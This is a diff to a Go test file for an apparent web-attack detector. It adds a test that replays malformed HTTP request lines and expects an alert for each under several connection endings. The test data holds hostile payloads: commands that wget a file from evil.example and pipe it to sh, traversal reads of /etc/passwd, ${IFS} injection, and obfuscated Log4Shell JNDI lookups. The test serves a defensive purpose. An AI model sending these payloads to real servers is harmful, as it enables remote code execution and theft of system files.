@@ -1,6 +1,7 @@
 package webattack
 
 import (
+	"net/netip"
 	"slices"
 	"strings"
 	"testing"
@@ -9,6 +10,8 @@ import (
 	"fengsui/analyze/alert"
 	"fengsui/analyze/webattack/webtest"
 	"fengsui/capture/event"
+	"fengsui/capture/flow"
+	"fengsui/capture/packettest"
 )
 
 func TestExploitsInAMalformedRequestLine(t *testing.T) {
@@ -58,6 +61,49 @@ func TestALoggedRequestOfOneWordIsScanned(t *testing.T) {
 		New(nil).NewJudge(func(*alert.Alert) { got++ }).Event(&e)
 		if got != want {
 			t.Errorf("%s: got %d alerts, want %d", request, got, want)
+		}
+	}
+}
+
+func TestMalformedLinesInShortCaptures(t *testing.T) {
+	endings := map[string]func(*packettest.Conversation){
+		"cut":       func(*packettest.Conversation) {},
+		"closed":    func(c *packettest.Conversation) { c.Close() },
+		"refused":   func(c *packettest.Conversation) { webtest.Send(c, flow.ToClient, webtest.Response(400, "")) },
+		"bare page": func(c *packettest.Conversation) { webtest.Send(c, flow.ToClient, "<html>Bad request</html>\n") },
+	}
+	for _, line := range []string{
+		"GET /run?cd /tmp; wget http://evil.example/a; sh a HTTP/1.1",
+		"GET  /a?x=`wget http://evil.example/a`  HTTP/1.0",
+		"GET\t/../../../../etc/passwd\tHTTP/1.0",
+		"GET/a.cgi?cmd=cd+/tmp;wget+http://evil.example/a;sh+a",
+		"FOO ../../../../etc/passwd\r\nHost: a",
+		"/../../../../etc/passwd\r\n\r\n",
+		"GET /a?x=1\nwget http://evil.example/a -O-|sh\n HTTP/1.1",
+		"GET ../../../../etc/passwd",
+		"get /../../../../etc/passwd",
+		"POST /cgi-bin/;wget${IFS}http://evil.example/a",
+		"DEBUG /a?f=../../../../etc/passwd",
+		"XYZ /a?f=../../../../etc/passwd HTTP/9.9",
+		"Get /a?f=../../../../etc/passwd http/1.1",
+		"GET /a?f=../../../../etc/passwd\x00.png HTTP/1.1",
+		"GET /${jndi:ldap://evil.example/a}HTTP/1.1",
+		"${${::-j}ndi:rmi://evil.example/a} / HTTP/1.1",
+	} {
+		var missed []string
+		for _, end := range []string{"\r\nHost: a\r\n\r\n", "\r\nContent-Length: 90\r\n\r\na", "\n", ""} {
+			for name, finish := range endings {
+				capture := packettest.NewCapture()
+				conversation := capture.TCP(packettest.Client, netip.MustParseAddrPort("10.2.2.20:60001")).Handshake()
+				webtest.Send(conversation, flow.ToServer, line+end)
+				finish(conversation)
+				if len(replayed(t, New(nil), capture)) == 0 {
+					missed = append(missed, name+end)
+				}
+			}
+		}
+		if len(missed) > 0 {
+			t.Errorf("%q: got no alert in the forms %q, want one in each", line, missed)
 		}
 	}
 }
